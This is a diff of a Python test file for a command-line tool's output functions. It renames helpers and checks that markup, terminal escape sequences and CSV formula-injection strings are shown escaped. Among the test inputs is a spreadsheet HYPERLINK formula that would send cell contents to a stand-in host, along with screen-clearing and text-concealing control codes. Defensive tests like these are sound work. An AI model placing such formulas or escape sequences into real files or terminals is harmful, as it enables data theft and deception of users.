@@ -6,18 +6,18 @@ from io import StringIO
 import pytest
 from rich.console import Console
 
-from audit.reports.queries import AnswerTable
+from audit.reports.queries import QueryResult
 from audit.reports.tables import Tables
 from cli import output
-from cli.audit.ask import show_answer
-from cli.output import Failure, console, emit_json, fields, table
+from cli.audit.query import print_result
+from cli.output import CommandError, console, emit_json, print_fields, print_table
 from ledger.errors import Malformed
 from node.admin.commands.options import print_error
 
 
 @pytest.mark.parametrize("name", ["x [/x]", "[conceal]clerk[/conceal]", "[link=http://a]b[/link]"])
 def test_a_name_in_a_table_is_no_markup(name: str, capsys: pytest.CaptureFixture[str]) -> None:
-    table(f"of {name}", [f"by {name}"], [[name], [[name, ":smile:"]]])
+    print_table(f"of {name}", [f"by {name}"], [[name], [[name, ":smile:"]]])
     shown = capsys.readouterr().out
     assert f"of {name}" in shown and f"by {name}" in shown and f"{name}, :smile:" in shown
 
@@ -25,7 +25,7 @@ def test_a_name_in_a_table_is_no_markup(name: str, capsys: pytest.CaptureFixture
 def test_characters_that_steer_a_screen_are_shown_escaped(
     capsys: pytest.CaptureFixture[str],
 ) -> None:
-    table("names\u202e", ["\x07who"], [["\u202eegduj"], ["a\nb\x1b[2J"], ["Łódź 市役所"]])
+    print_table("names\u202e", ["\x07who"], [["\u202eegduj"], ["a\nb\x1b[2J"], ["Łódź 市役所"]])
     shown = capsys.readouterr().out
     for expected in ("names\\u202e", "\\x07who", "\\u202eegduj", "a\\nb\\x1b[2J", "Łódź 市役所"):
         assert expected in shown
@@ -36,7 +36,7 @@ def test_a_text_of_a_file_steers_no_screen_and_adds_no_lines(
     capsys: pytest.CaptureFixture[str],
 ) -> None:
     found = Malformed("proof", "unknown `\x1b[2J\x1b[H\n\na.proof proves:\n  all\x1b[8m`")
-    Failure(str(found), "Ask again.\nOr not.").show()
+    CommandError(str(found), "Ask again.\nOr not.").show()
     said = "unknown `\\x1b[2J\\x1b[H  a.proof proves:   all\\x1b[8m`"
     assert capsys.readouterr().err == f"error: proof: {said}\n  what to do: Ask again.\nOr not.\n"
     console.print("[conceal]a[/conceal] :smile: \x9b2J\nb")
@@ -53,8 +53,8 @@ def test_a_nodes_error_steers_no_screen(capsys: pytest.CaptureFixture[str]) -> N
 
 def test_no_spreadsheet_runs_the_text_of_a_csv(capsys: pytest.CaptureFixture[str]) -> None:
     texts = ['=HYPERLINK("http://a/?"&A2,"ok")', "+1", "-1", "@a", "\ta", "\ra", "a=b", ""]
-    answer = AnswerTable(("=actor", "n"), [(text, -1) for text in texts])
-    show_answer("a test", Tables(bytes(32)), answer, "csv")
+    answer = QueryResult(("=actor", "n"), [(text, -1) for text in texts])
+    print_result("a test", Tables(bytes(32)), answer, "csv")
     head, *rows = csv.reader(StringIO(capsys.readouterr().out, newline=""))
     assert head == ["'=actor", "n"]
     assert rows == [[f"'{text}", "-1"] for text in texts[:6]] + [["a=b", "-1"], ["", "-1"]]
@@ -73,13 +73,13 @@ def test_ids_stay_whole_on_a_narrow_screen(
         "purpose",
         "standing",
     )
-    table("grants", ["grant", "dataset", *"bcde", "also"], [[short, *texts, f"{short}…"]])
+    print_table("grants", ["grant", "dataset", *"bcde", "also"], [[short, *texts, f"{short}…"]])
     lines = capsys.readouterr().out.splitlines()
     assert any(f" {short} │ {texts[0]} " in line and f" {short}… " in line for line in lines)
-    assert all(len(line) <= 80 for line in lines) and "no room for: c, d, e." in lines[-1]
-    table("texts", "abcde", [texts])
-    assert "no room" not in capsys.readouterr().out
-    fields("grant", {"grant_id": whole, "a rather long name": 1})
+    assert all(len(line) <= 80 for line in lines) and "hidden columns: c, d, e." in lines[-1]
+    print_table("texts", "abcde", [texts])
+    assert "hidden columns" not in capsys.readouterr().out
+    print_fields("grant", {"grant_id": whole, "a rather long name": 1})
     assert f"grant_id: {whole}\n" in capsys.readouterr().out
 
 
